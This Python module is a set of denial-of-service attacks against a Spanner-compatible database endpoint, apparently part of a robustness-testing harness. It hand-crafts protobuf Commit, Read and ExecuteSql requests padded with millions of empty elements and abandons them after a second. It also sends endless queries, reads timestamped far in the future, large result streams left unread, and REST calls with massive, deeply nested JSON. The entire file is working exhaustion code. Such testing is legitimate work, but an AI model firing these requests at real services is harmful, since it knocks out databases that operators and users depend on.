"""Sends the costly requests of Spanner. The attacks on PostgreSQL have the statements that are costly for the
engine."""

import contextlib
import time
from concurrent.futures import ThreadPoolExecutor

import requests
from google.api_core.exceptions import GoogleAPICallError
from google.cloud.spanner_v1 import CommitRequest, ExecuteSqlRequest, ReadRequest
from grpc import RpcError

from costly.postgresql import ENDLESS
from probes.spanner import TABLE, Client


@contextlib.contextmanager
def connect(target):
    with contextlib.closing(Client(f"{target.host}:{target.port}", (target.user, target.password))) as client:
        client.in_session("execute_sql", sql="SELECT 1")
        yield client


def field(number, content):
    """Encodes a field with a length, which always has five bytes."""
    return bytes([number << 3 | 2, *(len(content) >> shift & 127 | 128 for shift in (0, 7, 14, 21)), 0]) + content


def send_and_leave(client, method, requests):
    """Sends encoded requests at the same time, and gives each of them a second."""
    call = client.channel.unary_unary(f"/google.spanner.v1.Spanner/{method}")
    for future in [call.future(request, metadata=client.metadata, timeout=1) for request in requests]:
        with contextlib.suppress(RpcError):
            future.result()


def empty_elements(target):
    """Each two bytes of a request stand for a mutation, a range of keys, or an element of an array."""
    with connect(target) as client:
        commit = CommitRequest.serialize({"session": client.session, "single_use_transaction": {"read_write": {}}})
        send_and_leave(
            client, "Commit", [commit + b"\x22\0" * 2_000_000, commit + field(4, field(1, b"\x1a\0" * 2_000_000))]
        )
        read = ReadRequest.serialize({"session": client.session, "table": TABLE, "columns": ["value"] * 1_000})
        send_and_leave(client, "Read", [read + field(6, b"\x12\0" * 2_000_000)] * 2)
        query = ExecuteSqlRequest.serialize({"session": client.session, "sql": "SELECT cardinality($1::text[])"})
        nulls = field(4, field(1, field(1, b"p1") + field(2, field(6, b"\x0a\x02\x08\0" * 1_000_000))))
        send_and_leave(client, "ExecuteSql", [query + nulls] * 2)


def endless_calls(target):
    """Queries that take minutes, and reads at a time that is far away."""
    with connect(target) as client:
        future = {"single_use": {"read_only": {"read_timestamp": {"seconds": int(time.time()) + 3_000}}}}
        requests = [{"sql": ENDLESS}] * 4 + [{"sql": "SELECT 1", "transaction": future}] * 100
        send_and_leave(
            client,
            "ExecuteSql",
            [ExecuteSqlRequest.serialize({"session": client.session, **request}) for request in requests],
        )


def unread_results(target):
    """Large results in both kinds of transactions, of which the client reads only the first message."""
    with connect(target) as client:
        streams = []
        for transaction in [{}] * 8 + [{"begin": {"read_write": {}}}] * 2:
            with contextlib.suppress(GoogleAPICallError):
                text = "SELECT repeat('x', 100000) FROM generate_series(1, 10000)"
                streams.append(client.in_session("execute_streaming_sql", sql=text, transaction=transaction, timeout=2))


def large_json(target):
    """Requests of REST whose messages are five times as large as their text, and nested as deeply as it may be."""
    body = '{"params": {"p1": ' + "[" * 120 + "0," * 1_000_000 + "0" + "]" * 120 + "}}"
    with connect(target) as client, ThreadPoolExecutor(4) as pool:
        url = f"http://{target.host}:{target.port}/v1/{client.session}:executeSql"
        for _ in range(8):
            pool.submit(requests.post, url, body, headers=dict(client.metadata), timeout=1)


ATTACKS = [empty_elements, endless_calls, unread_results, large_json]
